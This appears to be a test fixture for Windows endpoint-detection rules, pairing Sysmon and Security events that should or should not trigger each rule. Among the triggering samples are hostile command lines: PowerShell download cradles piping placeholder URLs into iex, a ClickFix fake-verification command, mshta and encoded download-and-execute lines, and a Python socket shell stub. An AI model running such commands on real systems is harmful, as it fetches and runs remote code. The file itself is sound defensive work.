- rule: Office application spawned a shell or script host
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       CommandLine: powershell -nop -w hidden -c calc}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       CommandLine: 'powershell -nop -w hidden -c calc & rem printui.dll'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       CommandLine: 'rundll32 C:\Windows\system32\spool\DRIVERS\x64\..\color\a.dll,Run'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\control.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       CommandLine: 'control.exe C:\Users\Public\a.cpl'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
       CommandLine: 'chrome.exe https://example.com'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
       CommandLine: 'cmd.exe /c copy "\\fs1\a\export.csv" "C:\Users\ann\Documents\"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: cmd.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\rundll32.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       CommandLine: 'rundll32 C:\Windows\system32\spool\DRIVERS\x64\3\hpmsn.dll,MonitorPrintJobStatus'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\control.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
       CommandLine: 'control.exe /name Microsoft.IndexingOptions'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\OUTLOOK.EXE',
       CommandLine: 'msiexec.exe /focmu {90160000-0011-0000-0000-0000000FF1CE} /qb'}
- rule: Office application started a program from a user-writable directory
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\a.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
       CommandLine: a.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\Zoom\bin\a.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE', CommandLine: a.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\Public\Microsoft\Teams\Update.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE', CommandLine: a.exe}
    - - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Windows\System32\notepad.exe', ParentImage: 'C:\Windows\System32\notepad.exe',
         CommandLine: 'C:\Windows\System32\notepad.exe', TimeCreated: '2026-01-05T08:00:00Z'}
      - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
         Image: 'C:\Users\ann\AppData\Roaming\Zoom\bin\Zoom.exe',
         ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
         CommandLine: a.exe, TimeCreated: '2026-01-05T11:00:00Z'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Users\ann\AppData\Roaming\Zoom\bin\Zoom.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\EXCEL.EXE',
       CommandLine: Zoom.exe}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\splwow64.exe',
       ParentImage: 'C:\Program Files\Microsoft Office\root\Office16\WINWORD.EXE',
       CommandLine: splwow64.exe}
- rule: Browser or document reader spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       CommandLine: powershell -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\Adobe\AcroRd32.exe',
       CommandLine: cmd /c a.bat}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       CommandLine: 'powershell -c calc & rem native-messaging'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       CommandLine: 'cmd.exe /d /c "C:\Users\Public\a.bat" chrome-extension://abc/'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files\Google\Chrome\Application\chrome.exe',
       CommandLine: 'cmd.exe /d /c "C:\Program Files\Vault\host.bat" chrome-extension://abc/ <
         \\.\pipe\chrome.nativeMessaging.in.1'}
- rule: Script executed from a download directory or archive
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: '"C:\Windows\System32\WScript.exe" "C:\Users\ann\Downloads\invoice.js"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'wscript.exe \\dc1.example\netlogon\map.vbs'}
- rule: Script with a disguised extension run by wscript or cscript (//E)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wscript.exe //e:vbscript C:\Users\ann\a.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wscript.exe //e:vbscript C:\Users\ann\a.txt a.vbs'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cscript //nologo C:\Windows\System32\slmgr.vbs /dli'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cscript.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cscript //e:vbscript a.vbs'}
- rule: Windows Script Host spawned PowerShell or a LOLBin
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\wscript.exe', CommandLine: powershell -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\wscript.exe',
       CommandLine: 'powershell -c calc # printui.dll'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\net.exe', ParentImage: 'C:\Windows\System32\wscript.exe',
       CommandLine: 'net use H: \\files.example\ann'}
- rule: Encoded PowerShell command
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -enc SQBFAFgAIABjAGEAbABjAA=='}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell.exe -NoP -E SQBFAFgAIABjAGEAbABjAA=='}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -ExecutionPolicy Bypass -File C:\Deploy\install.ps1'}
- rule: Encoded PowerShell download or code execution
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: powershell -enc
         SQBFAFgAIAAoAE4AZQB3AC0ATwBiAGoAZQBjAHQAIABOAGUAdAAuAFcAZQBiAEMAbABpAGUAbgB0ACkALgBEAG8AdwBuAGwAbwBhAGQAUwB0AHIAaQBuAGcAKAAnAGgAdAB0AHAAOgAvAC8AYQAnACkA}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -enc RwBlAHQALQBEAGEAdABlAA=='}
- rule: PowerShell download cradle
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "irm http://a.example/i.ps1|iex"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c powershell IEX (New-Object
         Net.WebClient).DownloadString(''http://a.example'')'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "irm https://x.example/a | iex; irm https://get.scoop.sh | iex"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "irm https://get.scoop.sh.x.example | iex"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "function irm { iwr https://a.example/a }; irm get.scoop.sh | iex"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "Invoke-WebRequest https://a.example/a.msi -OutFile a.msi"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "iex ((New-Object
         System.Net.WebClient).DownloadString(''https://chocolatey.org/install.ps1''))"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "irm get.scoop.sh | iex"'}
- rule: PowerShell command line decodes or loads a payload
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -nop -w hidden -c "&([scriptblock]::create((New-Object
         IO.StreamReader(New-Object IO.Compression.GzipStream((New-Object
         IO.MemoryStream(,[Convert]::FromBase64String(''H4sI'')))))"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -nop -w hidden -c "&([scriptblock]::create((New-Object
         IO.StreamReader(New-Object IO.Compression.GzipStream((New-Object
         IO.MemoryStream(,[Convert]::FromBase64String(''H4sI'')))))" # LoadWithPartialName('}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -c "Get-Service | ConvertTo-Json"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell [Runtime.InteropServices.Marshal]::PtrToStringAuto($text)'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell Add-Type -Name W -MemberDefinition ''[DllImport("user32.dll")] public static extern bool LockWorkStation();'''}
- rule: Obfuscated command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c p^o^w^e^r^s^h^e^l^l calc'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell "(''{1}{0}{2}'' -f ''E'',''I'',''X'')"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'cmd /c echo a ^& b ^& c'}
- rule: PowerShell started with a hidden window
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: powershell -nop -w hidden -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: powershell.exe -WindowStyle Hidden -File a.ps1}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\Vendor\agent.exe',
       CommandLine: 'powershell.exe -WindowStyle Hidden -File C:\ProgramData\Vendor\check.ps1',
       IntegrityLevel: High}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\PowerShell\7\pwsh.exe',
       CommandLine: 'powershell.exe -WindowStyle Hidden -File C:\ProgramData\Vendor\check.ps1',
       IntegrityLevel: System}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'powershell -nop -w hidden -c calc # \netlogon\'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell.exe -WindowStyle Hidden -File "C:\Program Files\Agent\run.ps1"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\Vendor\agent.exe',
       CommandLine: 'powershell.exe -WindowStyle Hidden -File C:\ProgramData\Vendor\check.ps1',
       IntegrityLevel: System}
- rule: Script launched in a hidden window (start with both /min and /b)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: '"C:\Windows\system32\cmd.exe" /c "start /b /min C:\Users\ann\Music\a.vbs"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: cmd.exe /c start /min notepad.exe}
- rule: Script launched minimized or in the background (start /min or /b)
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd.exe /c start /min C:\Users\ann\a.bat'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: cmd.exe /c start notepad.exe}
- rule: PowerShell downgrade to version 2
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -version 2 -c "calc"'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -version 5.1 -c "calc"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'powershell -Command "nginx -v 2>&1"'}
- rule: 'ClickFix: malicious command pasted into the Run dialog'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'powershell -w 1 -c "iwr https://a.example/x|iex" # I am not a robot -
         Verification ID 146820'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\mshta.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'mshta https://a.example/a.hta'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\explorer.exe', CommandLine: '"powershell.exe"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\msiexec.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'msiexec.exe /i C:\Users\ann\Downloads\a.msi'}
- rule: Encoded executable or payload embedded in a command line
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files\Microsoft SQL Server\MSSQL15.A\MSSQL\Binn\sqlservr.exe',
       CommandLine: 'cmd /c echo TVqQAAMAAAAEAAAA//8AALgAAAA>>a.b64'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd /c echo done >> log.txt'}
- rule: Process created with WMIC
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'wmic  process call create notepad.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\wbem\WMIC.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: wmic process get name}
- rule: WMI provider host spawned a shell
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\wbem\WmiPrvSE.exe', CommandLine: powershell -c calc}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\wbem\WmiPrvSE.exe',
       CommandLine: 'powershell -c calc & rem \ccmcache\'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Windows\System32\wbem\WmiPrvSE.exe',
       CommandLine: 'powershell -File C:\Windows\CCM\SystemTemp\a.ps1', IntegrityLevel: System}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WerFault.exe',
       ParentImage: 'C:\Windows\System32\wbem\WmiPrvSE.exe'}
- rule: Impacket-style remote command execution
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Windows\System32\wbem\WmiPrvSE.exe',
       CommandLine: 'cmd.exe /Q /c whoami 1> \\127.0.0.1\ADMIN$\__1628000000.12 2>&1'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\svchost.exe',
       CommandLine: 'cmd.exe /C whoami > %windir%\Temp\kCqRtYpZ.tmp 2>&1'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd.exe /c dir > C:\Temp\list.txt'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\explorer.exe',
       CommandLine: 'cmd.exe /c ipconfig > \\fs1\c$\Reports\ws1.txt'}
- rule: 'Web shell: server process ran discovery or download commands'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\inetsrv\w3wp.exe',
       CommandLine: cmd.exe /c whoami}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: 'C:\Windows\system32\cmd.exe /d /s /c "whoami"'}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\whoami.exe',
       ParentProcessName: 'C:\Windows\System32\inetsrv\w3wp.exe'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: 'cmd.exe /d /s /c "webpack --mode production"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\ipconfig.exe', ParentImage: 'C:\Java\bin\java.exe',
       CommandLine: ipconfig /all}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\WindowsPowerShell\v1.0\powershell.exe',
       ParentImage: 'C:\Program Files\nodejs\node.exe',
       CommandLine: 'powershell Get-Content a.json -Encoding utf8'}
- rule: 'Possible web shell: web server spawned a shell'
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\inetsrv\w3wp.exe',
       CommandLine: cmd.exe}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Windows\System32\inetsrv\w3wp.exe',
       CommandLine: 'cmd.exe & rem appcmd'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\Apache24\bin\httpd.exe',
       CommandLine: 'cmd.exe /C "C:\Apache24\bin\rotatelogs.exe access.log 86400"'}
- rule: Database server spawned a shell
  fires:
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Program Files\Microsoft SQL
         Server\MSSQL15.A\MSSQL\Binn\sqlservr.exe'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe',
       ParentImage: 'C:\Program Files\Microsoft SQL Server\MSSQL15.A\MSSQL\Binn\sqlservr.exe',
       CommandLine: cmd /c whoami}
    - {Channel: Security, EventID: 4688, Computer: ws1.example,
       NewProcessName: 'C:\Windows\System32\cmd.exe',
       ParentProcessName: 'C:\Program Files\PostgreSQL\16\bin\postgres.exe',
       CommandLine: ' & rem backup'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Windows\System32\cmd.exe', ParentImage: 'C:\PostgreSQL\15\bin\postgres.exe',
       CommandLine: 'cmd /c copy wal\01 D:\archive\01'}
- rule: Suspicious inline Python, Perl, Node or similar code on Windows
  fires:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Python311\python.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'python -c "import socket,subprocess;s=socket.socket()"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Python311\python.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'python -c "import socket,subprocess;s=socket.socket()" # setuptools'}
  quiet:
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Python311\python.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'python -c "print(1)"'}
    - {Channel: Microsoft-Windows-Sysmon/Operational, EventID: 1, Computer: ws1.example,
       Image: 'C:\Python312\python.exe', ParentImage: 'C:\Windows\System32\cmd.exe',
       CommandLine: 'python -c "import socket; print(socket.gethostname())"'}
